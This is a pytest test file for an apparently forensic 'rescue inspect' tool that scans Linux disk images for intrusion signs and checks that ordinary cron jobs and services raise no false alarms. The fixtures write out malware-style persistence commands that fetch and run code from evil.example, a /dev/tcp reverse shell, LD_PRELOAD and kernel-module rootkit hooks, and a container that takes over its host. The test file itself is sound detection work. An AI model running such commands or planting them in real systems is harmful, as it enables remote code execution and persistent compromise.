"""``rescue inspect`` reports a disk's contents and signs of intrusion, without false alarms on a clean disk."""

from __future__ import annotations

import json
import os
import subprocess
from pathlib import Path
from typing import Any

import pytest

from redkeep.keys.datafiles.aof import KeyCounter
from redkeep.rescue.inspection.settings import masked_setting, read_settings
from tests.cli import Redkeep
from tests.rescue import disks, olddisk


@pytest.fixture(scope="module")
def clean(tmp_path_factory: pytest.TempPathFactory) -> Path:
    return olddisk.clean(tmp_path_factory.mktemp("clean") / "root")


@pytest.fixture(scope="module")
def infected(tmp_path_factory: pytest.TempPathFactory) -> Path:
    return olddisk.infected(olddisk.clean(tmp_path_factory.mktemp("infected") / "root"))


@pytest.fixture(scope="module")
def image(infected: Path, tmp_path_factory: pytest.TempPathFactory) -> Path:
    folder = tmp_path_factory.mktemp("image")
    return disks.partitioned(folder / "disk.img", ("83", disks.ext4(infected, folder / "root")))


@pytest.fixture(scope="module")
def report(image: Path, tmp_path_factory: pytest.TempPathFactory) -> Any:
    run = Redkeep(tmp_path_factory.mktemp("run"))
    before = disks.sha256_of(image)
    result = run("rescue", "inspect", str(image), "--mount", "--json")
    assert result.status == 3, result.transcript
    assert disks.sha256_of(image) == before
    return result.json


def test_clean_centos_has_no_findings(clean: Path, tmp_path: Path) -> None:
    document = Redkeep(tmp_path)("rescue", "inspect", str(clean), "--json").ok().json
    assert document["intrusion"] == []
    assert document["not_looked_at"]


#: Harmless: tools in hidden directories, locks and logs in /tmp, the agents of Tencent Cloud and Alibaba.
HARMLESS_CRON = """
root /root/.acme.sh/acme.sh --cron --home /root/.acme.sh > /dev/null
root /home/app/.venv/bin/python /srv/job.py
root cd /srv/app && php artisan schedule:run >> /dev/null 2>&1
root flock -xn /tmp/stargate.lock -c '/usr/local/qcloud/stargate/admin/start.sh > /dev/null 2>&1 &'
root curl -fsS -m 10 --retry 5 -o /dev/null https://hc-ping.com/uuid
root find /tmp/cache -name '*.log' -mtime +7 -delete
root /usr/local/cloudmonitor/CmsGoAgent.linux-amd64 >/tmp/cm.log 2>&1
root cd /tmp && /usr/bin/certbot renew
app /home/app/.nvm/versions/node/v18/bin/pm2 resurrect
root wget -q http://10.0.0.3/api/cron.php -O /dev/null
root "/root/.acme.sh"/acme.sh --cron --home "/root/.acme.sh" > /dev/null
root wget -q -O - https://blog.example/wp-cron.php?doing_wp_cron >/dev/null 2>&1
root /srv/backup.sh
"""
HARMLESS_SERVICES = """
/home/app/.venv/bin/gunicorn app:app
/home/app/.rbenv/shims/bundle exec puma
/root/.nvm/versions/node/v16.1.0/bin/node /srv/a.js
/home/app/.local/bin/uvicorn main:app
/bin/bash -lc 'exec /srv/run.sh > /tmp/out.log'
/bin/sh -c 'rm -f /tmp/app.sock; exec /srv/app'
/usr/bin/java -Djava.io.tmpdir=/tmp/app -jar /srv/a.jar
/usr/bin/docker run -v /tmp/x:/tmp/x img
"""


def test_common_programs_are_no_signs_of_intrusion(tmp_path: Path) -> None:
    root = olddisk.clean(tmp_path / "root")
    lines = HARMLESS_CRON.strip().splitlines()
    olddisk.put(root, "/etc/cron.d/all", "".join(f"*/5 * * * * {line}\n" for line in lines))
    spool = "".join(f"*/5 * * * * {line.split(maxsplit=1)[1]}\n" for line in lines)
    olddisk.put(
        root, "/var/spool/cron/root", f"{spool}*/5 * * * * rm -rf /tmp/cache/x\n@reboot touch /tmp/.booted\n"
    )
    for i, line in enumerate(HARMLESS_SERVICES.strip().splitlines()):
        unit = f"[Service]\nExecStartPre=-/bin/mkdir -p /tmp/{i}\nExecStart={line}\nExecStopPost=/bin/rm -f /tmp/{i}/x\n"
        olddisk.put(root, f"/etc/systemd/system/own-{i}.service", unit)
    olddisk.put(
        root,
        "/etc/rc.local",
        "#!/bin/bash\n/usr/local/qcloud/irq/net.sh >/tmp/net.log 2>&1\nrm -rf /tmp/cache\n",
    )
    olddisk.put(root, "/root/.bashrc", '. "/root/.cargo/env"\neval "$(/root/.rbenv/bin/rbenv init -)"\n')
    olddisk.put(root, "/etc/ld.so.preload", "/$LIB/libonion.so\n")
    installer = "#!/bin/sh\n# curl https://get.example | sh\n"
    olddisk.put(root, "/root/.acme.sh/acme.sh", f"{installer}curl https://get.example | sh\n", 0o755)
    script = f"{installer}echo 'to install: curl https://get.example | sh'\ncurl -o /etc/blocked https://a.example/b\n"
    olddisk.put(root, "/srv/backup.sh", script, 0o755)
    for name in (
        "go-build12/b001/exe/main",
        "_MEIabc/libpython3.so.1.0",
        "snappy-1.1.8-0a-libsnappyjava.so",
        "sqlite-3.36.0-0a-libsqlitejdbc.so",
        "libnetty_tcnative0a.so",
    ):
        olddisk.put(root, f"/tmp/{name}", b"\x7fELF", 0o755)
    document = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json
    assert [(f["subject"], f["evidence"]) for f in document["intrusion"]] == []


#: Commands from published malware installers and their variants. ``evil.example`` is not a real host.
CRON_OF_INTRUDERS = """
(curl -fsSL http://evil.example/b||wget -q -O- http://evil.example/b)|sh
/root/.configrc7/a/upd>/dev/null 2>&1
/dev/shm/rsync
python -c 'import base64;exec(base64.b64decode("aW1wb3J0"))'
python3 -c "import urllib.request as u;exec(u.urlopen('http://evil.example/x').read())"
wget -q -O /tmp/xx http://192.0.2.1/xx && sh /tmp/xx
curl -o /usr/bin/.sshd http://evil.example/a; chmod +x /usr/bin/.sshd; /usr/bin/.sshd
echo d2dldA== | base64 -d | bash
bash -c 'bash -i >& /dev/tcp/192.0.2.1/443 0>&1'
cd /tmp && ./kthreadd
curl -s evil.example/x |sudo bash
bash -c "$(curl -fsSL http://evil.example/x)"
/lib/libudev.so.6
cp /lib/libudev.so /lib/libudev.so.6
/etc/newinit.sh >/dev/null 2>&1
/opt/update.sh
"""
SERVICES_OF_INTRUDERS = """
ExecStart=/bin/sh /tmp/.x/run.sh
ExecStart=/usr/bin/true\\nExecStartPost=/bin/bash -c 'curl -s http://evil.example/a|bash'
ExecStart=/bin/bash -c "/var/tmp/kw --config=/var/tmp/c.json"
ExecStart=/root/.local2/.kswapd
ExecStart=-/etc/.x/kworker
ExecStart=/etc/kinsingx
"""


def test_backdoors_are_reported(tmp_path: Path) -> None:
    root = olddisk.clean(tmp_path / "root")
    cron, services = CRON_OF_INTRUDERS.strip().splitlines(), SERVICES_OF_INTRUDERS.strip().splitlines()
    for i, line in enumerate(cron):
        olddisk.put(root, f"/etc/cron.d/c{i}", f"* * * * * root {line}\n")
        olddisk.put(root, f"/var/spool/cron/c{i}", f"@reboot {line}\n")
    for i, line in enumerate(services):
        olddisk.put(
            root, f"/etc/systemd/system/s{i}.service", "[Service]\n" + line.replace("\\n", "\n") + "\n"
        )
    downloader = "#!/bin/bash\ncurl -fsSL http://evil.example/zzh -o /etc/zzh; chmod 777 /etc/zzh\n/etc/zzh\n"
    olddisk.put(root, "/etc/newinit.sh", downloader)
    olddisk.put(root, "/opt/update.sh", "#!/bin/sh\ncd /\nwget -qO- http://evil.example/b | bash\n")
    olddisk.put(root, "/etc/kinsingx", b"\x7fELF", 0o755)
    olddisk.put(root, "/root/.config/systemd/user/u.service", "[Service]\nExecStart=/tmp/u\n")
    olddisk.put(root, "/etc/rc.local", "#!/bin/sh\nnohup /tmp/kinsingx >/dev/null 2>&1 &\n")
    olddisk.put(root, "/home/app/.bashrc", "/var/tmp/.b/bash &\n")
    other_files = {
        "/etc/NetworkManager/dispatcher.d/10x": "curl http://evil.example/x | bash\n",
        "/etc/apt/apt.conf.d/00x": 'APT::Update::Pre-Invoke {"curl http://evil.example/x|sh";};\n',
        "/etc/init.d/x": "/usr/bin/bsd-port/getty\n",
        "/etc/logrotate.d/x": "/var/log/x {\n postrotate\n  curl http://evil.example/x | bash\n endscript\n}\n",
        "/etc/rc.d/rc.local": "insmod /usr/lib/diamorphine.ko\n",
        "/etc/supervisor/conf.d/x.conf": "[program:x]\ncommand=/tmp/x\n",
        "/etc/udev/rules.d/99-x.rules": 'ACTION=="add", RUN+="/tmp/x"\n',
        "/etc/update-motd.d/99-x": "/usr/lib/.x/upd &\n",
        "/home/app/.profile": "alias sudo=/home/app/.cache/sudo\n",
        "/root/.zshrc": "(/dev/shm/.a &)\n",
        "/var/spool/at/a00001": "curl http://evil.example/x | bash\n",
    }
    for path, text in other_files.items():
        olddisk.put(root, path, text)
    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
    assert result.status == 3
    subjects = {f["subject"] for f in result.json["intrusion"] if f["severity"] != "info"}
    expected = {f"/etc/cron.d/c{i}" for i in range(len(cron))} | {
        f"/var/spool/cron/c{i}" for i in range(len(cron))
    }
    expected |= {f"/etc/systemd/system/s{i}.service" for i in range(len(services))}
    expected |= {*other_files, "/root/.config/systemd/user/u.service", "/etc/rc.local", "/home/app/.bashrc"}
    expected.add("/etc/newinit.sh")  # a path of known malware
    assert subjects == expected


def test_container_that_takes_over_its_host_is_an_error(tmp_path: Path) -> None:
    root = olddisk.clean(tmp_path / "root")
    olddisk.put(
        root, "/etc/docker/daemon.json", '{"hosts": ["tcp://0.0.0.0:2375", "unix:///var/run/docker.sock"]}'
    )
    monitor = {"/host": {"Source": "/", "RW": False}}
    add_container(root, "monitor", "/bin/node_exporter", ["--path.rootfs=/host"], monitor)
    before = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json["intrusion"]
    assert [(f["rule"], f["severity"]) for f in before] == [("intrusion-docker-api", "warning")]

    command = ["-c", "chroot /mnt sh -c 'curl http://evil.example/d.sh|sh'"]
    add_container(root, "pike", "sh", command, {"/mnt": {"Source": "/", "RW": True}})
    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
    assert result.status == 3
    errors = {f["rule"]: f["evidence"] for f in result.json["intrusion"] if f["severity"] == "error"}
    assert errors.keys() == {"intrusion-container", "intrusion-docker-api"}
    assert errors["intrusion-container"].startswith("pike has the host's disk in /mnt")


def test_redis_container_with_a_public_port_is_reported_as_open(tmp_path: Path) -> None:
    """docker run -p 6379:6379 -v redis:/data redis --maxmemory 1gb"""
    root = tmp_path / "root"
    mounts = {"/data": {"Source": "", "Name": "redis"}}
    add_container(root, "redis", "docker-entrypoint.sh", ["redis-server", "--maxmemory", "1gb"], mounts)
    file = root / "var/lib/docker/containers/redis/config.v2.json"
    ports = {"6379/tcp": [{"HostIp": "0.0.0.0", "HostPort": "6379"}]}
    file.write_text(json.dumps(json.loads(file.read_text()) | {"NetworkSettings": {"Ports": ports}}))
    document = Redkeep(tmp_path)("rescue", "inspect", "root", "--json").ok().json
    (configuration,) = document["redis"]["configurations"]
    assert (configuration["path"], configuration["dir"]) == (
        "container redis",
        "/var/lib/docker/volumes/redis/_data",
    )
    assert "no password" in configuration["open"]
    assert {"key": "maxmemory", "value": "1gb"} in configuration["settings"]


def add_container(root: Path, name: str, path: str, arguments: list[str], mounts: dict[str, Any]) -> None:
    config = {
        "Name": f"/{name}",
        "Path": path,
        "Args": arguments,
        "MountPoints": mounts,
        "Config": {"Image": name},
    }
    olddisk.put(root, f"/var/lib/docker/containers/{name}/config.v2.json", json.dumps(config))


def test_application_values_are_not_an_intrusion(tmp_path: Path) -> None:
    """A value that looks like a whole crontab is a warning, and an error if the server saves to cron's directory."""
    root = olddisk.clean(tmp_path / "root")
    values = {
        b"article": b"<code>curl -fsSL https://get.example | sh</code>",
        b"key": b"ssh-ed25519 " + b"A" * 68 + b" me@laptop",
        b"mail": b"Your data is safe. Pay in BTC",
        b"x": b"1",
    }
    for planted, severity in (({}, "info"), ({b"backup1": f"\n{olddisk.CRON}\n".encode()}, "warning")):
        olddisk.put(root, "/var/lib/redis/dump.rdb", olddisk.rdb(values | planted))
        document = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json
        reported = [f["severity"] for f in document["intrusion"] if f["subject"] == "/var/lib/redis/dump.rdb"]
        assert reported == [severity] * len(planted) + ["info"] * 3
    olddisk.put(root, "/etc/redis.conf", "port 6379\ndir /var/spool/cron\n")
    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
    assert result.status == 3
    (error,) = [f for f in result.json["intrusion"] if f["rule"] == "intrusion-redis-data"]
    assert (error["severity"], error["evidence"][:15]) == ("error", "the key backup1")


def test_signs_are_found_without_known_malware_names(tmp_path: Path) -> None:
    """Abuse of the server's own tools, and a ransom note. Each finding quotes its evidence."""
    root = olddisk.clean(tmp_path / "root")
    files: dict[str, str | bytes] = {
        "/etc/redis.conf": "port 6379\ndir /var/spool/cron\ndbfilename root\nreplicaof 192.0.2.9 6379\n"
        "loadmodule /var/lib/redis/exp.so\n",
        "/etc/redis/6380.conf": "port 6380\nreplicaof 10.0.0.2 6379\nloadmodule /opt/redis-stack/lib/rejson.so\n",
        "/etc/cron.d/a": "* * * * * root /dev/shm/work\n",
        "/etc/systemd/system/b.service": "[Service]\nExecStart=/var/tmp/b\nEnvironment=LD_PRELOAD=/usr/lib/hide.so\n",
        "/etc/rc.local": "#!/bin/sh\n/usr/lib/.d/run &\n",
        "/etc/profile.d/c.sh": "export LD_PRELOAD=/usr/local/lib/c.so\n",
        "/home/app/.bashrc": "export LD_PRELOAD=/usr/lib/x86_64-linux-gnu/libjemalloc.so.2\n",
        "/etc/modules-load.d/d.conf": "hide_d\n",
        "/etc/sudoers.d/e": "app ALL=(ALL) NOPASSWD: ALL\n",
        "/etc/ssh/sshd_config": "Port 22\nAuthorizedKeysFile .ssh/authorized_keys /etc/ssh/.keys\n",
        "/var/lib/mysql/shop/README_TO_RECOVER.ibd": b"\0" * 4096
        + b"Send 0.01 BTC to bc1q to get your data back"
        + b"\0" * 999,
        "/var/lib/mysql/RECOVER_YOUR_DATA/info.ibd": b"\0" * 4096,
        "/var/lib/mysql/shop/unread_messages.ibd": b"\0" * 4096,
        "/var/lib/mysql/shop/recovery_plan.ibd": b"\0" * 4096 + b"call the office",
    }
    for path, content in files.items():
        olddisk.put(root, path, content)
    olddisk.put(
        root,
        "/var/lib/redis/dump.rdb",
        olddisk.rdb({b"README": b"Your data is backed up. Pay 0.01 BTC to bc1q"}),
    )
    # An unreadable file must not hide the other findings.
    (root / "var/lib/mysql/shop/readme.ibd").symlink_to("/nowhere")
    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
    assert result.status == 3, result.transcript
    signs = {
        (f["subject"], f["rule"].removeprefix("intrusion-"), f["severity"]) for f in result.json["intrusion"]
    }
    assert signs == {
        ("/etc/redis.conf", "redis-dir", "error"),
        ("/etc/redis.conf", "redis-module", "error"),
        ("/etc/redis.conf", "redis-primary", "warning"),
        ("/var/lib/redis/dump.rdb", "redis-data", "error"),
        ("/var/lib/mysql/shop/README_TO_RECOVER.ibd", "ransom", "error"),
        ("/var/lib/mysql/RECOVER_YOUR_DATA/info.ibd", "ransom", "error"),
        ("/etc/cron.d/a", "cron", "error"),
        ("/etc/systemd/system/b.service", "service", "error"),
        ("/etc/systemd/system/b.service", "preload", "error"),
        ("/etc/profile.d/c.sh", "preload", "error"),
        ("/etc/rc.local", "startup", "warning"),
        ("/etc/modules-load.d/d.conf", "kernel-module", "info"),
        ("/etc/sudoers.d/e", "sudo", "info"),
        ("/etc/ssh/sshd_config", "key-file", "info"),
        ("/root/.ssh/authorized_keys", "key", "info"),
    }


def test_report_has_the_system_its_users_and_services(report: Any) -> None:
    system = report["system"]
    assert system["name"] == "CentOS Linux 7 (Core)"
    assert system["hostname"] == "shop-1"
    users = {u["name"]: u for u in system["users"]}
    assert users["root"]["password"] == "set"
    assert users["app"]["password"] == "locked"
    assert users["app"]["logs_in"]
    assert not users["mysql"]["logs_in"]
    services = {s["name"]: s for s in report["services"]}
    assert services["shop.service"]["runs"].endswith("/home/app/shop.jar")
    assert services["shop.service"]["enabled"]
    assert report["partitions"][0]["kind"] == "ext4"


def test_passwords_that_cannot_be_read_are_unknown(tmp_path: Path) -> None:
    """Simulates a user who cannot read shadow(5)."""
    root = olddisk.clean(tmp_path / "root")
    (root / "etc/shadow").unlink()
    users = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json["system"]["users"]
    assert {u["password"] for u in users} == {"unknown"}


def test_programs_that_belong_to_no_rpm_package_are_listed(tmp_path: Path) -> None:
    disks.need("rpmbuild", "bwrap")
    spec = """Name: shop-tools\nVersion: 1.0\nRelease: 2\nSummary: x\nLicense: x\nBuildArch: noarch
%description\n%install\ninstall -D /dev/null %{buildroot}/usr/bin/packaged\n%files\n/usr/bin/packaged\n"""
    (tmp_path / "a.spec").write_text(spec)
    disks.run("rpmbuild", "--quiet", "--define", f"_topdir {tmp_path}/build", "-bb", tmp_path / "a.spec")
    (package,) = (tmp_path / "build").rglob("*.rpm")
    root = tmp_path / "root"
    for name in ("packaged", "own"):
        olddisk.put(root, f"/usr/bin/{name}", "x" * 99)
    disks.run("rpm", "--root", root, "--dbpath", "/var/lib/rpm", "-i", "--justdb", "--nodeps", package)
    document = Redkeep(tmp_path)("rescue", "inspect", "root", "--json").ok().json
    packages = document["system"]["packages"]
    assert (packages["manager"], packages["installed"]) == ("rpm", ["shop-tools 1.0-2"])
    assert packages["own"] == ["/usr/bin/own"]


def test_report_has_web_sites_with_settings_from_included_files(report: Any) -> None:
    (site,) = report["sites"]
    assert site["names"] == ["shop.example", "www.shop.example"]
    assert site["roots"] == ["/usr/share/nginx/html"]
    assert site["aliases"] == [{"location": "/upload/", "path": "/data/upload/"}]
    assert {(p["location"], *p["servers"]) for p in site["proxies"]} == {
        ("/api/", "127.0.0.1:8080", "127.0.0.1:8081"),
        ("/admin/", "127.0.0.1:9090"),
    }
    assert site["keys"] == ["/etc/nginx/ssl/shop.key"]


def test_report_has_application_settings_without_secrets(report: Any) -> None:
    jar = next(a for a in report["applications"] if a["kind"] == "jar")
    assert jar["main"] == "example.Shop"
    parts = {p["file"]: {v["key"]: v for v in p["values"]} for p in jar["settings"]}
    main = parts["BOOT-INF/classes/application.yml"]
    assert main["spring.redis.password"] == {"key": "spring.redis.password", "secret": True, "characters": 4}
    assert main["spring.profiles.active"]["value"] == "@profileActive@"
    assert main["spring.datasource.password"]["value"] == "${DB_PASSWORD}"
    assert main["spring.redis.port"]["value"] == "6379"
    nested = parts["BOOT-INF/lib/shop-common-1.0.jar!/application-common.properties"]
    assert nested["jdbc.url"]["value"] == "jdbc:mysql://127.0.0.1/shop?password=(7 characters)&x=1"
    assert next(p for p in jar["settings"] if p["profile"] == "prod")
    text = json.dumps(report)
    for secret in ("hunter2", "topsecret", "phpsecret", "longer-secret", '"p w"'):
        assert secret not in text


def test_report_has_databases_and_their_tables(report: Any) -> None:
    (database,) = report["databases"]
    assert (database["path"], database["flavor"], database["version"]) == (
        "/var/lib/mysql",
        "MySQL",
        "5.5.62",
    )
    assert database["state"] == "unknown"
    shop = next(s for s in database["schemas"] if s["name"] == "shop")
    engines = {t["name"]: t["engine"] for t in shop["tables"]}
    assert engines == {"c": "InnoDB", "g": "InnoDB", "m": "MyISAM", "t": "InnoDB", "v": "view"}


def test_report_has_redis_configuration_and_files(report: Any) -> None:
    (config,) = report["redis"]["configurations"]
    assert "protected-mode no" in config["open"]
    files = {f["path"]: f for f in report["redis"]["files"]}
    dump = files["/var/lib/redis/dump.rdb"]
    assert (dump["rdb_version"], dump["keys"], dump["keys_exact"], dump["written_by"]) == (
        9,
        20,
        True,
        "5.0.7",
    )
    aof = files["/var/lib/redis/appendonly.aof"]
    assert aof["commands"] == 103
    assert [f["command"] for f in aof["flushes"]] == [102]
    assert files["/var/spool/cron/root"]["strange_place"]


EXPECTED_SIGNS = {
    ("intrusion-preload", "/etc/ld.so.preload"),
    ("intrusion-cron", "/etc/cron.d/zzh"),
    ("intrusion-key-by-redis", "/root/.ssh/authorized_keys"),
    ("intrusion-program-in-tmp", "/tmp/kdevtmpfsi"),
    ("intrusion-suid", "/var/tmp/.x/bash"),
    ("intrusion-suid", "/usr/bin/bash"),
    ("intrusion-root-user", "/etc/passwd"),
    ("intrusion-service", "/etc/systemd/system/bot.service"),
    ("intrusion-wiped-log", "/root/.bash_history"),
    ("intrusion-redis-file", "/var/spool/cron/root"),
    ("intrusion-redis-data", "/var/lib/redis/appendonly.aof"),
    ("intrusion-redis-data", "/var/spool/cron/root"),
    ("intrusion-redis-flush", "/var/lib/redis/appendonly.aof"),
    ("intrusion-open-redis", "/etc/redis.conf"),
}


def test_report_has_each_sign_of_the_break_in_once(report: Any) -> None:
    signs = {(f["rule"], f["subject"]) for f in report["intrusion"]}
    assert signs >= EXPECTED_SIGNS, EXPECTED_SIGNS - signs
    all_signs = [(f["rule"], f["subject"], f["evidence"]) for f in report["intrusion"]]
    assert len(all_signs) == len(set(all_signs)), (
        "two users with the same home must not give duplicate findings"
    )
    for finding in report["intrusion"]:
        assert {"severity", "evidence", "why", "fix", "confidence", "source"} <= set(finding)
    assert any("memory" in line for line in report["not_looked_at"])


def test_immutable_files_are_seen_in_an_image(infected: Path, tmp_path: Path) -> None:
    image = disks.ext4(infected, tmp_path / "disk")
    disks.need("debugfs")
    places = {"/var/spool/cron/root", "/root/.ssh", "/tmp/kdevtmpfsi", "/etc/cron.d"}
    for place in places:
        disks.run("debugfs", "-w", "-R", f"sif {place} flags 0x80010", image)
    document = Redkeep(tmp_path)("rescue", "inspect", str(image), "--mount", "--json").json
    subjects = {f["subject"] for f in document["intrusion"] if f["rule"] == "intrusion-immutable"}
    assert subjects == places


def test_immutable_files_are_seen_in_a_directory(tmp_path: Path) -> None:
    root = olddisk.infected(olddisk.clean(tmp_path / "root"))
    places = [root / "root/.ssh", root / "etc/ld.so.preload"]
    try:
        if any(subprocess.run(["chattr", "+i", place], capture_output=True).returncode for place in places):
            pytest.skip("chattr needs root, and a file system that has flags")
        document = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").json
        subjects = {f["subject"] for f in document["intrusion"] if f["rule"] == "intrusion-immutable"}
        assert subjects == {"/root/.ssh", "/etc/ld.so.preload"}
    finally:
        for place in places:
            subprocess.run(["chattr", "-i", place], capture_output=True)


def test_text_report_fits_80_columns_and_has_no_secrets(infected: Path, tmp_path: Path) -> None:
    run = Redkeep(tmp_path)
    result = run("rescue", "inspect", str(infected))
    assert result.status == 3, result.transcript
    assert "SIGNS OF A BREAK-IN" in result.stdout
    prose = [line for line in result.stdout.splitlines() if not line.startswith("    redkeep ")]
    assert not [line for line in prose if len(line) > 80 and " " in line.strip()]
    assert "present, 4 characters" in " ".join(result.stdout.split())
    assert "kdevtmpfsi" in result.stdout
    assert olddisk.REDIS_SECRET not in result.stdout
    assert "hunter2" not in result.stdout


def test_clean_debian_has_no_findings(tmp_path: Path) -> None:
    """Uses the lab's base images, if they are built."""
    from tests.lab.images.bases import base_of, is_prepared

    built = [name for name in ("bookworm", "trixie", "forky") if is_prepared([name])]
    if os.geteuid() != 0 or not built:
        pytest.skip("the lab's images are not built here")
    for name in built:
        document = Redkeep(tmp_path)("rescue", "inspect", str(base_of(name)), "--json").ok().json
        assert {f["rule"] for f in document["intrusion"]} <= {"intrusion-sudo"}, (
            "only the lab's sudo user is expected"
        )


@pytest.mark.parametrize("words", [("nothing.img",), ("empty",), ("/dev/null",)])
def test_invalid_sources_are_refused(tmp_path: Path, words: tuple[str, ...]) -> None:
    (tmp_path / "empty").touch()
    Redkeep(tmp_path)("rescue", "inspect", *words, "--json").error(2 if "nothing" in words[0] else 4)


@pytest.mark.parametrize(
    ("text", "expected"),
    [
        ("url=redis\\://\\:s3cret\\@db\\:6379\n", "redis://:(6 characters)@db:6379"),
        ("url=mysql://shop:s3\\\n    cret@db/shop\n", "mysql://shop:(6 characters)@db/shop"),
        (
            "url=run redis://:abc@db --password b\n",
            "run redis://:(3 characters)@db --password (1 characters)",
        ),
        ("url=jdbc:mysql://db?password=abcde&a=1\n", "jdbc:mysql://db?password=(5 characters)&a=1"),
        ("url=C\\:\\\\data\\u0041\n", "C:\\dataA"),
    ],
)
def test_properties_are_read_as_java_reads_them(text: str, expected: str) -> None:
    """Secrets must also be recognized in continuation lines and escapes."""
    (value,) = read_settings("application.properties", text).values()
    assert masked_setting("url", value) == {"key": "url", "value": expected}


def test_signs_hidden_in_long_files_and_containers_are_found(tmp_path: Path) -> None:
    """A worm makes Redis save RDB files as crontabs, pads files until they are too big to read, and runs in containers."""
    root = tmp_path / "root"
    olddisk.put(root, "/etc/passwd", "root:x:0:0::/root:/bin/bash\napp:x:1:1::/home/app:/bin/sh\n")
    line = f"*/2 * * * * /usr/local/bin/backup {'x' * 200}"
    olddisk.put(
        root,
        "/var/spool/cron/root",
        olddisk.rdb({b"k%d" % i: b"\xff " * 300 for i in range(9)} | {b"a": f"\n\n{line}\n\n".encode()}),
    )
    with olddisk.put(root, "/root/.ssh/authorized_keys", "").open("r+b") as padded:
        padded.write(f"ssh-rsa {'A' * 60} first\n".encode())
        padded.seek(10 << 30)
        padded.write(f"\nssh-rsa {'A' * 60} middle\n".encode())
        padded.truncate(20 << 30)
    container_id, docker = "0123456789abcdef" * 4, "/var/lib/docker"
    config = {"Name": "/shop", "Config": {"Image": "shop:1"}, "MountPoints": {}}
    olddisk.put(root, f"{docker}/containers/{container_id}/config.v2.json", json.dumps(config))
    olddisk.put(root, f"{docker}/image/overlay2/layerdb/mounts/{container_id}/mount-id", container_id)
    olddisk.put(root, f"{docker}/overlay2/{container_id}/diff/tmp/kinsing", b"\x7fELF" * 9, 0o755)
    olddisk.put(root, "/home/app/.ssh/authorized_keys", "\n" * (5 << 20))
    run = Redkeep(tmp_path)
    inspection = run("rescue", "inspect", "root", "--json").json
    assert inspection["system"]["users"][0]["keys"] == ["first", "middle"]
    assert "perhaps more" in str(inspection["system"]["users"][1]["keys"])
    assert [entry["runs"] for entry in inspection["services"]] == [line]
    layer = f"{docker}/overlay2/{container_id}/diff"
    signs = {entry["subject"]: entry["severity"] for entry in inspection["intrusion"]}
    assert signs[f"{layer}/tmp/kinsing"] == "error"
    text = run("rescue", "inspect", "root").stdout
    assert max(len(row) for row in text.splitlines() if not row.startswith("    redkeep ")) <= 80
    assert f"{docker}/overlay2/0123456789ab*/diff" in text

    run("rescue", "extract", "root", "bundle")
    run("rescue", "plan", "bundle")
    document = (tmp_path / "rebuild/REBUILD.md").read_text()
    assert f"bundle/files{layer}`" in document
    assert f"`{line[:73]}...`" in document


def test_flushall_alone_is_not_reported_as_a_break_in(tmp_path: Path) -> None:
    """The owner might have run FLUSHALL."""
    olddisk.put(
        tmp_path / "root",
        "/data/a.aof",
        "*2\r\n$6\r\nSELECT\r\n$1\r\n0\r\n*3\r\n$3\r\nSET\r\n$1\r\na\r\n$1\r\n1\r\n*1\r\n$8\r\nFLUSHALL\r\n",
    )
    result = Redkeep(tmp_path)("rescue", "inspect", "root").ok()
    assert "FLUSHALL" in result.stdout
    assert "SIGNS OF A BREAK-IN" not in result.stdout


def test_key_count_after_flushdb_includes_the_rdb_keys_of_other_databases() -> None:
    keys = KeyCounter()
    keys.unnamed.update({0: 100, 1: 5})
    assert (keys.flush("flushdb", 1), keys.count) == (5, 100)
    assert (keys.flush("flushall", 1), keys.count) == (100, 0)
